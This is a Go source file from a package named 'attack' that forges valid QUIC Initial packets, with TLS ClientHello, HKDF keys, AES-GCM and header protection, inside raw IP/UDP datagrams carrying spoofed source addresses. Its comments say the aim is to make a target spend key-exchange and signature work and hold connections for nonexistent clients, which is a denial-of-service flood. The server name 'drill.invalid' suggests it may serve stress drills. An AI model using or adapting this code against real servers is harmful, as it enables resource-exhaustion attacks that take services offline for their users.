package attack

import (
	"context"
	"crypto/aes"
	"crypto/cipher"
	"crypto/hkdf"
	"crypto/sha256"
	"crypto/tls"
	"encoding/binary"
	"math/rand/v2"
	"net/netip"
	"slices"

	"golang.org/x/sys/unix"
)

// initials begins QUIC handshakes in the name of addresses that nobody has. Each packet is valid, so a target that
// believes it computes a key exchange and a signature, and keeps a connection.
func (a *Attack) initials(ctx context.Context) error {
	hello, err := clientHello(ctx)
	if err != nil {
		return err
	}
	return a.forge(ctx, func(from, to netip.AddrPort) []byte { return datagram(from, to, initial(hello)) })
}

// clientHello returns a ClientHello that fits in one packet.
func clientHello(ctx context.Context) ([]byte, error) {
	c := tls.QUICClient(&tls.QUICConfig{TLSConfig: &tls.Config{
		ServerName: "drill.invalid", NextProtos: []string{"h3"}, MinVersion: tls.VersionTLS13, CurvePreferences: []tls.CurveID{tls.X25519},
	}})
	c.SetTransportParameters([]byte{0x0f, 0}) // an empty initial_source_connection_id (RFC 9000 section 7.3)
	if err := c.Start(ctx); err != nil {
		return nil, err
	}
	defer c.Close()
	return slices.Clone(c.NextEvent().Data), nil
}

// initialSalt is that of QUIC version 1 (RFC 9001 section 5.2).
const initialSalt = "\x38\x76\x2c\xf7\xf5\x59\x34\xb3\x4d\x17\x9a\xe6\xa4\xc8\x0c\xad\xcc\xbb\x7f\x0a"

// initial returns the first packet of a new connection (RFC 9000 section 17.2.2), protected as in RFC 9001 section 5.
// The calls of package crypto fail only for other sizes.
func initial(hello []byte) []byte {
	const size, headSize, tagSize, cryptoFrame, twoBytes = 1200, 19, 16, 6, 0x4000
	id := binary.BigEndian.AppendUint64(nil, rand.Uint64())
	head := slices.Concat([]byte{0xc0, 0, 0, 0, 1, 8}, id, []byte{0, 0}) // It has no source ID and no token.
	head = append(binary.BigEndian.AppendUint16(head, twoBytes|(size-headSize+1)), 0)
	frames := make([]byte, size-headSize-tagSize) // Zeros are padding.
	copy(frames, append(binary.BigEndian.AppendUint16([]byte{cryptoFrame, 0}, twoBytes|uint16(len(hello))), hello...))

	expand := func(secret []byte, label string, n int) []byte {
		key, _ := hkdf.Expand(sha256.New, secret, string([]byte{0, byte(n), byte(6 + len(label))})+"tls13 "+label+"\x00", n)
		return key
	}
	secret, _ := hkdf.Extract(sha256.New, id, []byte(initialSalt))
	secret = expand(secret, "client in", 32)
	block, _ := aes.NewCipher(expand(secret, "quic key", 16))
	gcm, _ := cipher.NewGCM(block)
	packet := gcm.Seal(slices.Clone(head), expand(secret, "quic iv", 12), frames, head)

	block, _ = aes.NewCipher(expand(secret, "quic hp", 16))
	mask := make([]byte, aes.BlockSize)
	block.Encrypt(mask, packet[headSize+3:])
	packet[0] ^= mask[0] & 0x0f
	packet[headSize-1] ^= mask[1]
	return packet
}

// datagram returns the IP packet of a UDP payload of even length.
func datagram(from, to netip.AddrPort, payload []byte) []byte {
	segment := append(make([]byte, 8, 8+len(payload)), payload...)
	binary.BigEndian.PutUint16(segment[4:], uint16(len(segment)))
	return ipPacket(from, to, unix.IPPROTO_UDP, segment, 6)
}
